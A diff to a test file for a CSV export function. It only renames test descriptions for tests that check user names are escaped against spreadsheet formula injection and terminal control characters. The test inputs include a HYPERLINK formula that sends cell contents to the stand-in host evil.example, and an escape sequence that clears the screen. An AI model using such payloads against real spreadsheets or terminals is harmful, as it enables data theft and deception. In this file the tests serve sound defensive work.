@@ -33,19 +33,19 @@ it.each(['a,b', 'say "ana"', 'Köln'])('round-trips %j', (user) => {
 });
 
 it.each(['=1+1', '+1', '-1', '@SUM(A1)', '＝1+1', '=HYPERLINK("http://evil.example/?"&A1,"ana")'])(
-  'lets no spreadsheet take the name %j for a formula',
+  'escapes the name %j so that spreadsheets do not run it as a formula',
   (user) => {
     expect(userIn(csvLine({ ...denied, user }))).toBe(`'${user}`);
   },
 );
 
-it('shows hidden characters, which would steer the terminal that an export is read in', () => {
+it('escapes control characters, which a terminal would interpret', () => {
   expect(userIn(csvLine({ ...denied, user: '\t=1\r\n\u001b[2J\u202e' }))).toBe(
     '\\u0009=1\\u000d\\u000a\\u001b[2J\\u202e',
   );
 });
 
-it('has one column for why a grant and why a queue place ended', () => {
+it('uses one column for the end reason of grants and of queue places', () => {
   const record: UnchainedRecord = {
     n: 8,
     at: '',
